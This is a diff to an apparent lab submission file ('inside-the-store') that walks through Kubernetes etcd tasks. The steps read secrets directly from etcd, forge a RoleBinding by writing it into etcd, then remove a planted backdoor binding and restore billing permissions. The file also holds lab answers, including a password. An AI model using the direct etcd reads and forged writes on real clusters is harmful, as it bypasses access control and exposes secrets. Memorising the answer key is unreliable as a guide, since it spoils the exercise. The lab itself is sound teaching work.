@@ -2,12 +2,13 @@
 apiVersion: labkit.dev/v1alpha1
 kind: Submission
 lab: inside-the-store
-# Deletes the bindings, and grants the intended permissions again.
+# Forgets --as jane, and takes that back. Later deletes the bindings, and grants the intended permissions again.
 steps:
   - {task: read, as: jane, request: {method: GET, path: /api/v1/namespaces/default/secrets/db}}
   - etcdctl: get /registry/secrets/default/db
-  - task: write
-    etcdctl: >-
+  - {task: write, kubectl: create rolebinding jane --role=secret-reader --user=jane}
+  - kubectl: delete rolebinding jane
+  - etcdctl: >-
       put /registry/rolebindings/default/jane
       '{"apiVersion":"rbac.authorization.k8s.io/v1","kind":"RoleBinding",
       "metadata":{"name":"jane","namespace":"default"},
@@ -20,8 +21,9 @@ steps:
   - {only: {backdoor: binding}, answer: {id: forged-key, value: "/registry/clusterrolebindings/system:metrics-${suffix}"}}
   - etcdctl: del /registry/clusterrolebindings/system:metrics-${suffix}
   - kubectl: -n billing delete rolebindings --all
-  - kubectl: -n billing create role settings --verb=get --resource=configmaps
+  - kubectl: -n billing create role settings --verb=get,list --resource=configmaps
   - kubectl: -n billing create rolebinding settings --role=settings --user=support
   - kubectl: -n billing create rolebinding bank --role=payments-${suffix} --user=payments
+  - kubectl: delete rolebinding jane
   - wait: 1s
 answers: {node-key: /registry/minions/worker1, password: blue-whale-42}
